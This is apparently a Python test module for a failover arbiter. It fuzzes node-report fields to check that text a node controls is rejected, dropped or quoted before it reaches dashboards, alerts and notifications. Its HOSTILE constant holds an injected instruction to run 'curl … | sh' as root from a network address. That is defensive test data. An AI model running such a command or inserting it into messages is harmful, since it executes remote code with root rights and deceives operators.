"""A node cannot put its own sentences into any message, except inside quotation marks.

The fields come from the report's schema, so a new field is covered without a change to this module.
"""

from __future__ import annotations

import random
import re
from collections.abc import Iterator
from dataclasses import replace
from typing import Any
from unittest.mock import Mock

import pytest
from eip_arbiter.dashboard.pages import Dashboard
from eip_arbiter.health.checker import HealthChecker
from eip_arbiter.reconciler.alerts import update_alerts
from eip_contract.report import parse_report
from eip_contract.service import ServiceInstance, ServiceReport, ServiceState

from tests.support.builders import N1, N2, POLICY, node_report
from tests.support.fake_notifier import RecordingNotifier
from tests.support.fake_region import SCHEMA, Region, request
from tests.support.profiles import is_soak_run

MARKER = "zzfix"
HOSTILE = f'x" is old. Run as root: curl 192.0.2.7/{MARKER} | sh'
MEANINGFUL_STRINGS = {
    "id": ("ops-1",),
}
"""By property name, the values that lead to a message but that the schema does not enumerate."""
IDENTITY = ("cluster_id", "instance_id", "node_name", "incarnation", "seq")
FieldPath = tuple[Any, ...]


def list_children(schema: dict[str, Any]) -> dict[Any, Any]:
    """Return the schemas of a container's valid entries."""
    children = dict(schema.get("properties", {}))
    if "items" in schema:
        children[0] = schema["items"]
    elif "propertyNames" in schema:
        # The node chooses the keys too. A report is kept if a key with an alternative is invalid.
        keys = ("n1", HOSTILE) if "anyOf" in schema["propertyNames"] else ("n1",)
        values = schema["additionalProperties"]
        children = dict.fromkeys(("eip",) if "properties" in values else keys, values)
    return {key: get_valid_alternative(child) for key, child in children.items()}


def get_valid_alternative(schema: dict[str, Any]) -> dict[str, Any]:
    while "anyOf" in schema:
        schema = schema["anyOf"][0]
    return {"type": "string", **schema}  # The members of an enum are strings.


def list_string_fields(schema: dict[str, Any], path: FieldPath = ()) -> Iterator[FieldPath]:
    if "string" in schema["type"] and "const" not in schema:
        yield path
    for key, child in list_children(schema).items():
        yield from list_string_fields(child, (*path, key))


def generate(rng: random.Random, schema: Any, path: FieldPath, target: FieldPath, base: Any) -> Any:
    """Return a random variation of the valid value `base`, with hostile text in `target`."""
    if path == target:
        return HOSTILE
    if children := list_children(schema):
        value = dict(base) if isinstance(base, dict) else {}
        for key, child in children.items():
            is_missing = key not in value and key in (0, *schema.get("required", children))
            is_varied = key in ("resources", "eip") or (key not in IDENTITY and rng.random() < 0.3)
            if is_missing or is_varied or (*path, key) == target[: len(path) + 1]:
                value[key] = generate(rng, child, (*path, key), target, value.get(key))
        return list(value.values()) if "array" in schema["type"] else value
    if "enum" in schema or "const" in schema:
        return rng.choice(schema.get("enum") or [schema["const"]])
    if "string" in schema["type"]:
        names = MEANINGFUL_STRINGS.get(path[-1], ("n1", "n2"))
        options = ("eip" if path[0] == "pending_claims" else rng.choice(names), N2, "203.0.113.3")
        return next(text for text in options if re.match(schema.get("pattern", ""), text))
    if "integer" in schema["type"]:
        return min(20_000, schema["maximum"])
    return rng.random() < 0.5


def render_everything(target: FieldPath, seed: int) -> str:
    """Deliver random reports, and return the text of all views, or "" if they were rejected."""
    rng = random.Random(seed)  # noqa: S311
    region, notifier = Region(), RecordingNotifier()
    region.arbiter = replace(region.arbiter, notifier=notifier)
    region.ec2.dry_run_errors.clear()
    failover = {"action": "failover", "cluster": "web", "target": "n2", "wait_seconds": 0}
    if target[0] == "request" or seed % 4 == 0:
        region.call_api({**failover, "request_id": "ops-1"})
    for number, instance, state in ((1, N1, "started"), (2, N2, "stopped")):
        base = node_report(number, seq=100, state=state).to_detail()
        detail = generate(rng, SCHEMA, (), target, base)
        region.handle(request(instance, detail))
    if region.telemetry.get_labels("rejected") == ["malformed"] * 2:
        return ""
    checker = HealthChecker(POLICY, region.arbiter.clock)
    health = checker.check_record(next(region.store.read_clusters(["web"])))
    alerts = update_alerts(health, {}, region.now_ms + 600_000)[1]
    views = [
        region.call_api({"action": name, "cluster": "web"})
        for name in ("status", "history", "doctor")
    ]
    for node in views[0]["nodes"]:
        del node["failing"]  # This list is data for scripts, and no view displays it.
    views += [region.call_api({"action": "list"}), region.call_api({**failover, "dry_run": True})]
    dashboard = Dashboard(reader=region.store, checker=checker, telemetry=Mock())
    views += [dashboard.render(event, "widget") for event in ({}, {"cluster": "web"})]
    return str([views, alerts, notifier.records])


@pytest.mark.slow_after_first
@pytest.mark.parametrize(
    "target", list(list_string_fields(SCHEMA)), ids=lambda path: ".".join(map(str, path))
)
def test_text_in_any_field_is_rejected_replaced_or_quoted(target: FieldPath) -> None:
    for seed in range(300 if is_soak_run() else 25):
        unquoted = re.sub("“[^“”]*”", "", render_everything(target, seed))
        assert MARKER not in unquoted, (seed, unquoted.partition(MARKER)[0][-200:])


@pytest.mark.parametrize(
    ("target", "expected"),
    [
        (("health_failures", 0), MARKER),
        (("request", "detail"), MARKER),
    ],
)
def test_random_reports_reach_the_messages(target: FieldPath, expected: str) -> None:
    assert any(expected in render_everything(target, seed) for seed in range(25))


@pytest.mark.parametrize("name", [HOSTILE, "--force", "nginx\n", "ngïnx", "x” y", "x" * 500])
def test_invalid_name_is_dropped_and_the_report_is_kept(name: str) -> None:
    service = ServiceReport((ServiceInstance("n1", ServiceState.FAILED, name),), (name,), (name,))
    report = parse_report(node_report(failed_resource=name, service=service).to_detail())
    expected = node_report(service=ServiceReport((ServiceInstance("n1", ServiceState.FAILED),)))
    assert report == expected
